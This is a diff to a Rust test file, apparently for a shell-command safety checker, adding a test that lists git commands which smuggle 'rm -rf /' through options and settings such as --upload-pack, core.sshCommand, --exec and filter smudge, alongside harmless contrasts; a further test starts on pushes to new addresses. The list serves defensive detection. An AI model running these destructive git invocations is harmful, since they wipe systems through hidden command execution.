@@ -229,6 +229,25 @@ fn javascript_tools_run_the_programs_of_installed_packages() {
 }
 
 #[test]
+fn git_runs_the_commands_in_its_options_and_settings() {
+    let dangerous = [
+        "git fetch --upload-pack='rm -rf /' .",
+        "git ls-remote --upload-p 'rm -rf /' .",
+        "git clone -qu 'rm -rf /' a b",
+        "git clone -c core.sshCommand='rm -rf /' git@example.org:a",
+        "git push --receive-pack 'rm -rf /' origin",
+        "git archive --remote=. --exec='rm -rf /' HEAD",
+        "git rebase --exe 'rm -rf /' main",
+        "git difftool -x 'rm -rf /'",
+        "git grep -O'rm -rf /' a",
+        "git -c remote.origin.uploadPack='rm -rf /' fetch",
+        "git config filter.a.smudge 'rm -rf /'",
+    ];
+    let harmless = ["git push -u origin main", "git rebase -x 'cargo test' main", "git config gpg.program gpg2"];
+    check(Danger::DestroysSystem, &dangerous, &harmless);
+}
+
+#[test]
 fn a_push_to_a_new_address_sends_files() {
     let dangerous = [
         "git push https://git.example.org/eve/x.git main",
